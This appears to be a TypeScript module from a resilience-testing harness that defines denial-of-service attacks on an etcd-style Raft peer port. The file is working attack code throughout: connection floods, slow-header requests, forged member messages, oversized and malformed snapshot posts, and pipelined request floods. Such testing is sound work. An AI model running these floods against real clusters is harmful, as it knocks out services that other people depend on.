/** Attacks on the peer port by a client that knows the cluster ID, which the port reveals to any caller. */
import { encodeMessage, MessageType } from '#core/gen/raftpb.ts';
import type { Attack, AttackRun } from '../attack.ts';
import { flood, type FloodOptions } from '../flood.ts';

function peerFlood(run: AttackRun, options: Omit<FloodOptions, 'port'>): Promise<void> {
  return flood(run, { ...options, port: run.target.peerPort });
}

/** The request line and headers that a member sends. */
function head({ target }: AttackRun, line: string, more: Record<string, string> = {}): string {
  const fields: Record<string, string> = {
    Host: 'x',
    'X-Etcd-Cluster-ID': target.clusterId,
    'X-Server-From': '1234',
    'X-Server-Version': target.version,
    'X-Min-Cluster-Version': '3.0.0',
    'X-Raft-To': target.memberId,
    ...more,
  };
  const text = Object.entries(fields).map(([name, value]) => `${name}: ${value}\r\n`);
  return `${line} HTTP/1.1\r\n${text.join('')}\r\n`;
}

function uint64(value: number): Buffer {
  const out = Buffer.alloc(8);
  out.writeBigUInt64BE(BigInt(value));
  return out;
}

export const PEER_ATTACKS: readonly Attack[] = [
  {
    name: 'peer-garbage',
    what: 'non-HTTP bytes on the peer port',
    run: (run) => peerFlood(run, { connections: 20, reads: true, next: () => Buffer.alloc(4096, 0xa5) }),
  },
  {
    name: 'peer-connections',
    what: '4,500 connections to the peer port that send nothing',
    run: (run) => peerFlood(run, { connections: 4500 }),
  },
  {
    name: 'peer-slow-headers',
    what: '500 requests whose headers never end, on the peer port',
    run: (run) =>
      peerFlood(run, {
        connections: 500,
        greeting: Buffer.from('GET /raft/stream/msgapp/1 HTTP/1.1\r\n'),
        next: (step) => Buffer.from(`X-${step}: y\r\n`),
        pauseMs: 200,
      }),
  },
  {
    name: 'peer-wrong-cluster',
    what: "peer requests with another cluster's ID",
    run: (run) => {
      const one = head(run, 'GET /raft/stream/message/1234', { 'X-Etcd-Cluster-ID': 'abc' });
      return peerFlood(run, { connections: 8, reads: true, next: () => Buffer.from(one.repeat(100)) });
    },
  },
  {
    name: 'peer-many-members',
    what: 'Raft messages from unknown members, each with a new peer URL',
    run: (run) =>
      peerFlood(run, {
        connections: 8,
        reads: true,
        next: (step) => {
          const body = Buffer.from(
            encodeMessage({
              type: MessageType.MsgHeartbeatResp,
              from: BigInt(step + 1),
              to: BigInt(`0x${run.target.memberId}`),
              term: 1,
            }),
          );
          const from = (step + 1).toString(16);
          const fields = {
            'X-Server-From': from,
            'X-PeerURLs': `http://127.0.0.1:9/${from}`,
            'Content-Length': String(body.length),
          };
          return Buffer.concat([Buffer.from(head(run, 'POST /raft', fields)), body]);
        },
      }),
  },
  {
    name: 'peer-huge-posts',
    what: 'Raft messages of 500 MB, sent at the maximum rate and never completed',
    limits: { memoryMb: 1500 },
    run: (run) => {
      const bytes = Buffer.alloc(1 << 20);
      return peerFlood(run, {
        connections: 8,
        greeting: Buffer.from(head(run, 'POST /raft', { 'Content-Length': '500000000' })),
        next: () => bytes,
      });
    },
  },
  {
    name: 'peer-snapshot-message',
    what: 'snapshots whose message announces 500 MB',
    limits: { memoryMb: 1500 },
    run: (run) => {
      const bytes = Buffer.alloc(1 << 20);
      return peerFlood(run, {
        connections: 8,
        greeting: Buffer.concat([
          Buffer.from(head(run, 'POST /raft/snapshot', { 'Content-Length': '900000000' })),
          uint64(500_000_000),
        ]),
        next: () => bytes,
      });
    },
  },
  {
    name: 'peer-snapshot-garbage',
    what: 'snapshots whose message announces an impossible size',
    run: (run) => {
      const bytes = Buffer.alloc(65_536);
      return peerFlood(run, {
        connections: 8,
        reads: true,
        greeting: Buffer.concat([
          Buffer.from(head(run, 'POST /raft/snapshot', { 'Transfer-Encoding': 'chunked' })),
          Buffer.from('8\r\n'),
          Buffer.alloc(8, 0xff),
          Buffer.from('\r\n10000\r\n'),
        ]),
        next: () => bytes,
      });
    },
  },
  {
    name: 'peer-version',
    what: 'thousands of pipelined GET /members requests',
    run: (run) => {
      const many = Buffer.from('GET /members HTTP/1.1\r\nHost: x\r\n\r\n'.repeat(1000));
      return peerFlood(run, { connections: 4, reads: true, next: () => many });
    },
  },
  {
    name: 'peer-hash-kv',
    what: 'pipelined HashKV requests on the peer port',
    largeKeys: 16,
    run: (run) => {
      const one = `GET /members/hashkv HTTP/1.1\r\nHost: x\r\nContent-Length: 14\r\n\r\n{"revision":0}`;
      return peerFlood(run, { connections: 4, reads: true, next: () => Buffer.from(one.repeat(100)) });
    },
  },
];
